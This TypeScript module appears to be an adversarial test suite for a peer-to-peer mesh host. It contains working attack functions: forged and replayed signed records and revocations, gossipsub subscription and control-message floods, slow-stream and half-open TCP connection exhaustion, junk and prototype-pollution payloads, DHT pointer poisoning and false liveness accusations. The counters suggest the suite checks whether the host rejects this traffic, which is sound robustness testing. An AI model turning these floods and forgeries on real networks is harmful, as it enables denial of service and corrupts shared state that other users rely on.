/** Attacks of a compromised member, or of a stranger, on one host. Each ends by itself and returns counts. */
import { randomBytes } from 'node:crypto'
import { createConnection, type Socket } from 'node:net'
import { lpStream } from '@libp2p/utils'
import type { HostId, WallTime } from '#core/base/ids.ts'
import type { HostBody } from '#core/records/format/bodies.ts'
import type { RecordDraft } from '#core/records/record.ts'
import { maxSyncBytes } from '#core/records/sync.ts'
import { encodeBatch, signRefutation, signAccusation } from '#core/liveness/message.ts'
import { pointersOf } from './eclipse.ts'
import { replayJoins } from './joins.ts'
import { putValue } from './kad.ts'
import type { Rpc } from './member.ts'
import { mintMembers } from './minted.ts'
import {
  type Attack,
  allRecords,
  ask,
  syncMessageWith,
  dayMs,
  flipped,
  hostBody,
  meshTopic,
  signUnchecked
} from './records.ts'
import { wrongViolins } from './violins.ts'

export const attacks: Readonly<Record<string, (attack: Attack) => Promise<Record<string, number>>>> = {
  records: wrongRecords,
  topics: manyTopics,
  messages: manyMessages,
  controls: manyControls,
  streams: slowStreams,
  junk: junkOnAllProtocols,
  pointers: wrongPointers,
  deaths: falseAccusations,
  mint: mintMembers,
  joins: replayJoins,
  violins: wrongViolins
}

const going = ({ until }: Attack): boolean => performance.now() < until

/** Forged, replayed, truncated, oversized and future records, and records about other hosts. */
async function wrongRecords(attack: Attack): Promise<Record<string, number>> {
  const { self, rogue } = attack
  const known = await allRecords(attack)
  const now = Date.now() as WallTime
  const own = (draft: Partial<RecordDraft> & { body: HostBody }): Uint8Array =>
    signUnchecked(
      {
        kind: 'host',
        version: 1,
        issuedAt: now,
        expiresAt: now + dayMs,
        chain: self.chain,
        ...draft
      } as RecordDraft,
      self.identity.host,
      self.identity.mesh
    )
  const others = known.filter(({ author }) => author !== self.identity.host.publicKey)
  const wrong: Uint8Array[] = [
    // Forged records: with a changed byte, another author, or another chain.
    ...others.flatMap(({ bytes }) => [5, 40, 200, bytes.length - 20].map((at) => flipped(bytes, at))),
    ...others.map((record) =>
      own({ body: hostBody(self, { host: record.chain?.host as HostId, name: 'stolen', left: true }) })
    ),
    ...others.map((record) => own({ body: hostBody(self, { left: true }), chain: record.chain })),
    // Truncated and oversized records.
    ...others.flatMap(({ bytes }) => [0, 1, 60, bytes.length - 1].map((to) => bytes.slice(0, to))),
    ...others.map(({ bytes }) => Buffer.concat([bytes, new Uint8Array(60_000)])),
    // Records dated in the future or the past, without expiry, or with the highest version.
    own({
      body: hostBody(self, { name: 'future' }),
      issuedAt: (now + 3600_000) as WallTime,
      expiresAt: (now + dayMs) as WallTime,
      version: 9
    }),
    own({
      body: hostBody(self, { name: 'past' }),
      issuedAt: (now - 9 * dayMs) as WallTime,
      expiresAt: (now - dayMs) as WallTime,
      version: 9
    }),
    own({
      body: hostBody(self, { name: 'forever' }),
      expiresAt: (now + 900 * dayMs) as WallTime,
      version: 9
    }),
    own({ body: hostBody(self, { name: 'highest' }), version: 2 ** 32 }),
    // Revocations of all other hosts, including the one that admitted this member.
    ...others.map((record) =>
      signUnchecked(
        {
          kind: 'revocation',
          version: 1,
          issuedAt: now,
          expiresAt: (now + 100 * dayMs) as WallTime,
          chain: self.chain,
          body: { key: record.author, andBelow: true, target: record.chain?.links ?? [] }
        },
        self.identity.host,
        self.identity.mesh
      )
    )
  ]
  let refused = 0
  for (const bytes of wrong) {
    // Each message has one record, since one invalid record could reject a whole message.
    await ask(rogue, 'sync', syncMessageWith([bytes])).catch(() => refused++)
  }
  const replayed = known.flatMap(({ bytes }) => Array.from({ length: 50 }, () => bytes))
  await ask(rogue, 'sync', syncMessageWith(replayed.slice(0, 100))).catch(() => refused++)
  const sent = await rogue.gossip(
    [...wrong, ...replayed].map((data) => ({ subscriptions: [], messages: [{ topic: meshTopic, data }] }))
  )
  // The host accepts a valid record in the same way, so it did understand the others.
  const version = 1 + (known.find(({ author }) => author === self.identity.host.publicKey)?.version ?? 0)
  await ask(rogue, 'sync', syncMessageWith([own({ body: hostBody(self), version })]))
  const after = await allRecords(attack)
  const genuine = after.filter(
    (one) => one.author === self.identity.host.publicKey && one.version === version
  )
  return { known: known.length, wrong: wrong.length, refused, sent, genuine: genuine.length }
}

/** GHSA-4f8r-922h-2vgv: subscriptions to ever more topics. */
async function manyTopics(attack: Attack): Promise<Record<string, number>> {
  let topics = 0
  function* packets(): Generator<Rpc> {
    while (going(attack)) {
      const subscriptions = Array.from({ length: 500 }, () => ({
        subscribe: true,
        topic: `${topics++} ${'x'.repeat(900)}`
      }))
      yield { subscriptions, messages: [] }
    }
  }
  const sent = await attack.rogue.gossip(packets())
  return { sent, topics }
}

/** The shortest and the longest messages for known and unknown topics, as fast as possible. */
async function manyMessages(attack: Attack): Promise<Record<string, number>> {
  let messages = 0
  function* packets(): Generator<Rpc> {
    while (going(attack)) {
      const long = messages % 3 === 0
      const topic = messages % 2 === 0 ? meshTopic : `nobody ${messages}`
      const count = long ? 16 : 500
      messages += count + 1
      yield {
        subscriptions: [],
        messages: Array.from({ length: count }, () => ({ topic, data: randomBytes(long ? 65_000 : 40) }))
      }
    }
  }
  const sent = await attack.rogue.gossip(packets())
  return { sent, messages }
}

/** Gossipsub control messages with large numbers of ids, grafts and prunes. */
async function manyControls(attack: Attack): Promise<Record<string, number>> {
  const ids = (count: number, bytes: number): Uint8Array[] =>
    Array.from({ length: count }, () => randomBytes(bytes))
  const kinds: readonly (() => NonNullable<Rpc['control']>)[] = [
    () => ({ ...none, ihave: [{ topicID: meshTopic, messageIDs: ids(5_000, 32) }] }),
    () => ({ ...none, ihave: [{ topicID: meshTopic, messageIDs: ids(3, 1_000_000) }] }),
    () => ({ ...none, iwant: [{ messageIDs: ids(5_000, 32) }] }),
    () => ({ ...none, idontwant: [{ messageIDs: ids(500, 32) }] }),
    () => ({ ...none, idontwant: [{ messageIDs: ids(3, 1_200_000) }] }),
    () => ({
      ...none,
      graft: Array.from({ length: 500 }, (_, i) => ({ topicID: i % 2 === 0 ? meshTopic : `t${i}` }))
    }),
    () => ({
      ...none,
      prune: Array.from({ length: 500 }, () => ({
        topicID: meshTopic,
        backoff: 2 ** 31,
        peers: Array.from({ length: 16 }, () => ({
          peerID: randomBytes(38),
          signedPeerRecord: randomBytes(100)
        }))
      }))
    })
  ]
  const none = { ihave: [], iwant: [], graft: [], prune: [], idontwant: [] }
  let index = 0
  function* packets(): Generator<Rpc> {
    while (going(attack)) {
      const control = kinds[index++ % kinds.length]?.() ?? none
      yield { subscriptions: [], messages: [], control }
    }
  }
  return { sent: await attack.rogue.gossip(packets()), packets: index }
}

/** As many requests as the host accepts, sent one byte at a time, and answers that are never read. */
async function slowStreams(attack: Attack): Promise<Record<string, number>> {
  let opened = 0
  let refused = 0
  const names = ['sync', 'status', 'load', 'trunk', 'handoff', 'session', 'join', 'member']
  while (going(attack)) {
    const batch = names.map(async (name) => {
      const stream = await attack.rogue.open(name)
      opened++
      // Announces a long message and sends one byte of it.
      stream.send(Uint8Array.of(0xff, 0xff, 0x03, 0x81))
    })
    const outcomes = await Promise.allSettled(batch)
    refused += outcomes.filter(({ status }) => status === 'rejected').length
    await new Promise((resolve) => setTimeout(resolve, 10))
  }
  return { opened, refused }
}

/** Random and nearly valid bytes for every protocol. */
async function junkOnAllProtocols(attack: Attack): Promise<Record<string, number>> {
  let asked = 0
  let answered = 0
  const junk: readonly (() => Uint8Array)[] = [
    () => randomBytes(200),
    () => new Uint8Array(0),
    () => new TextEncoder().encode('['.repeat(100_000)),
    () => new TextEncoder().encode('{"violin":1,"known":null,"holdMs":1e9}'),
    () => new TextEncoder().encode(`{"violin":"${'ab'.repeat(32)}","known":null,"holdMs":10000}`),
    () => new TextEncoder().encode('{"__proto__":{"half":1},"violin":null,"half":null}'),
    () => new Uint8Array(200_000).fill(0x81),
    () => syncMessageWith(Array.from({ length: 3_000 }, () => Uint8Array.of(1))),
    () => new Uint8Array(maxSyncBytes + 100)
  ]
  while (going(attack)) {
    for (const name of ['sync', 'status', 'load', 'trunk', 'handoff', 'join']) {
      await Promise.all(
        junk.map(async (make) => {
          asked++
          await ask(attack.rogue, name, make()).then(
            () => answered++,
            () => undefined
          )
        })
      )
    }
    const session = await attack.rogue.open('session')
    session.send(new TextEncoder().encode('{"owner":"x"}\n'))
    session.abort(new Error('enough'))
  }
  return { asked, answered }
}

/**
 * Stores forged and misplaced pointers of another host in the DHT, as raw kad-dht messages without local checks.
 * `words`: the IP address of that host, and the keys of its pointers.
 */
async function wrongPointers(attack: Attack): Promise<Record<string, number>> {
  const { self, rogue } = attack
  const [ownerIp = '', ...keys] = attack.words
  const pointers = await pointersOf(attack, ownerIp, keys)
  const prefix = `/violin/${self.identity.mesh.slice(0, 16)}/kad/1`
  let put = 0
  let taken = 0
  let genuine = 0
  while (going(attack)) {
    for (const [name, bytes] of pointers) {
      const key = new TextEncoder().encode(name)
      const values = [
        randomBytes(1_000),
        new Uint8Array(0),
        flipped(bytes, 100),
        ...[...pointers.values()].filter((other) => other !== bytes),
        randomBytes(9_000),
        bytes
      ]
      for (const value of values) {
        const stream = await rogue.connection.newStream(prefix)
        put++
        try {
          const signal = AbortSignal.timeout(2_000)
          const wire = lpStream(stream, { maxDataLength: 1 << 20 })
          await wire.write(putValue(key, value), { signal })
          await wire.read({ signal })
          // The host echoes the message of a value that it stored.
          if (value === bytes) genuine++
          else taken++
          await stream.close({ signal })
        } catch (error: unknown) {
          stream.abort(error instanceof Error ? error : new Error(String(error)))
        }
      }
    }
  }
  return { put, taken, genuine }
}

/** Accuses every other host of being dead, with every kind of message. */
async function falseAccusations(attack: Attack): Promise<Record<string, number>> {
  const { self, rogue } = attack
  const { mesh, host: signer, id } = self.identity
  const others = (await allRecords(attack)).flatMap(({ kind, chain }) =>
    kind === 'host' && chain?.host !== null && chain?.host !== undefined && chain.host !== id
      ? [chain.host]
      : []
  )
  let said = 0
  while (going(attack)) {
    const lies = others.flatMap((accused) => [
      signAccusation(signer, accused, null, 1, mesh).bytes,
      // Contains a refutation that the accused host did not sign.
      signAccusation(signer, accused, signRefutation(signer, 9, mesh), 1, mesh).bytes
    ])
    for (const spread of [true, false]) {
      await ask(rogue, 'liveness', encodeBatch({ published: spread, messages: lies })).catch(() => undefined)
    }
    await rogue.gossip(lies.map((data) => ({ subscriptions: [], messages: [{ topic: meshTopic, data }] })))
    said += 3 * lies.length
    await new Promise((resolve) => setTimeout(resolve, 50))
  }
  return { said }
}

/** Opens connections that stay silent, stop in the handshake, or send one byte at a time. */
export async function halfOpen(ip: string, port: number, until: number): Promise<Record<string, number>> {
  const atOnce = 2_000
  const drippers = 200
  let opened = 0
  let failed = 0
  const sockets = new Set<Socket>()
  const open = (first: Uint8Array | null): Socket => {
    const socket = createConnection({ host: ip, port })
    sockets.add(socket)
    socket.on('connect', () => {
      opened++
      if (first !== null) socket.write(first)
    })
    socket.on('error', () => failed++)
    socket.on('data', () => undefined)
    socket.on('close', () => sockets.delete(socket))
    return socket
  }
  const select = Buffer.from('\x13/multistream/1.0.0\n\x07/noise\n')
  const starts = [
    null,
    select.subarray(0, 5),
    select,
    Buffer.concat([select, Uint8Array.of(0, 32), randomBytes(32)]),
    randomBytes(500)
  ]
  const dripping = new Set<Socket>()
  let index = 0
  while (performance.now() < until) {
    for (let i = 0; i < 100 && sockets.size < atOnce; i++) {
      const socket = open(starts[index++ % starts.length] ?? null)
      if (dripping.size < drippers) {
        dripping.add(socket)
        socket.on('close', () => dripping.delete(socket))
      }
    }
    for (const socket of dripping) if (socket.writable) socket.write(Uint8Array.of(0))
    await new Promise((resolve) => setTimeout(resolve, 20))
  }
  const held = sockets.size
  for (const socket of sockets) socket.destroy()
  return { opened, failed, held }
}
